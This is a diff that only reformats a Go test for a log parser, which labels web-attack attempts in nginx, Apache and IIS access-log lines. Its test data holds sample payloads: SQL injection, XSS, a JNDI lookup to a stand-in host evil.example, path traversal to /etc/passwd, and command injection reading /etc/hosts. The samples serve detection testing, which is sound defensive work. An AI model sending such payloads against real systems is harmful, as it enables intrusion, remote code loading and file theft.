@@ -17,14 +17,19 @@ func TestAccessLogs(t *testing.T) {
 	const nginx, apache, when = "<190>Dec  7 10:13:06 web1 nginx: ", "<190>Dec  7 10:13:06 web1 httpd: ", "203.0.113.9 - - [07/Dec/2026:16:59:13 +0800] "
 	const iis = "2026-12-07 08:59:13 10.0.0.5 GET /a.aspx "
 	for line, want := range map[string]string{
-		nginx + when + `"GET /a?id=1%27%20or%201=1-- HTTP/1.1" 200 5 "-" "curl/8"`:               "web-sql-injection attempt",
-		nginx + when + `"GET /a?q=\x22 onload=\x22alert(1) HTTP/1.1" 403 5 "-" "curl/8"`:         "web-xss failed",
-		nginx + when + `"GET / HTTP/1.1" 404 5 "-" "${jndi:ldap://evil.example/a}"`:              "web-jndi-injection attempt",
+		nginx + when +
+			`"GET /a?id=1%27%20or%201=1-- HTTP/1.1" 200 5 "-" "curl/8"`: "web-sql-injection attempt",
+		nginx + when + `"GET /a?q=\x22 onload=\x22alert(1) HTTP/1.1" 403 5 "-" "curl/8"`: "web-xss failed",
+		nginx + when +
+			`"GET / HTTP/1.1" 404 5 "-" "${jndi:ldap://evil.example/a}"`: "web-jndi-injection attempt",
 		nginx + when + `"GET /a?id=1%27 HTTP/1.1" 200 5 "http://a.example/?q=1+or+1=1" "curl/8"`: "",
-		apache + when + `"GET /a?f=../../../etc/passwd HTTP/1.1" 404 5 "-" "curl/8"`:             "web-path-traversal failed",
-		when + `"GET /a?h=1;cat%20/etc/hosts HTTP/1.1" 200 5`:                                    "web-command-injection attempt",
-		iis + "id=1;waitfor+delay+'0:0:5'-- 80 - 203.0.113.9 Mozilla/5.0+(Windows) - 200 0 0 15": "web-sql-injection attempt",
-		iis + "- 80 - 203.0.113.9 Mozilla/5.0+(Windows+NT+10.0;+Win64;+x64) - 200 0 0 15":        "",
+		apache + when +
+			`"GET /a?f=../../../etc/passwd HTTP/1.1" 404 5 "-" "curl/8"`: "web-path-traversal failed",
+		when +
+			`"GET /a?h=1;cat%20/etc/hosts HTTP/1.1" 200 5`: "web-command-injection attempt",
+		iis +
+			"id=1;waitfor+delay+'0:0:5'-- 80 - 203.0.113.9 Mozilla/5.0+(Windows) - 200 0 0 15": "web-sql-injection attempt",
+		iis + "- 80 - 203.0.113.9 Mozilla/5.0+(Windows+NT+10.0;+Win64;+x64) - 200 0 0 15": "",
 	} {
 		var h logs.Header
 		var e event.Event
